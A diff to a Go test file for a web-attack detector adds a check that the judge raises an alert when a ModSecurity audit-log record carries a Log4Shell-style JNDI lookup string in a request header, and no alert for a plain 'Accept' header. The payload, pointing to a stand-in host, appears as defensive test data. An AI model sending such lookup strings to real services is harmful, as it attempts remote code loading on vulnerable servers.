@@ -1,6 +1,7 @@
 package webattack
 
 import (
+	"fmt"
 	"testing"
 	"time"
 
@@ -62,5 +63,23 @@ func TestOwnTrafficIsNotJudgedTwice(t *testing.T) {
 	e.Str(event.Sender, "zeek1")
 	if judge.Event(&e); n != 1 {
 		t.Error("another sensor's event raised none")
+	}
+}
+
+func TestEveryHeaderInAnAuditLogIsExamined(t *testing.T) {
+	const record = "--d5-A--\n[09/Jan/2027:02:19:09 +0000] a0 198.51.100.7 41776 10.0.0.5 80\n--d5-B--\nGET / HTTP/1.1\nHost: a\n" +
+		"%s\n\n--d5-F--\nHTTP/1.1 200 OK\nX-Echo: ${jndi:ldap://a.invalid/a}\n\n--d5-Z--"
+	for header, want := range map[string]int{"X-Api-Version: ${jndi:ldap://a.invalid/a}": 1, "Accept: */*": 0} {
+		var e event.Event
+		e.Reset("modsecurity", time.Now())
+		e.Class = event.ClassLog
+		e.Str(event.EventOriginal, fmt.Sprintf(record, header))
+		e.Str(event.LogsourceCategory, "webserver")
+		e.Str(event.URLOriginal, "/")
+		got := 0
+		New(nil).NewJudge(func(*alert.Alert) { got++ }).Event(&e)
+		if got != want {
+			t.Errorf("%s: got %d alerts, want %d", header, got, want)
+		}
 	}
 }
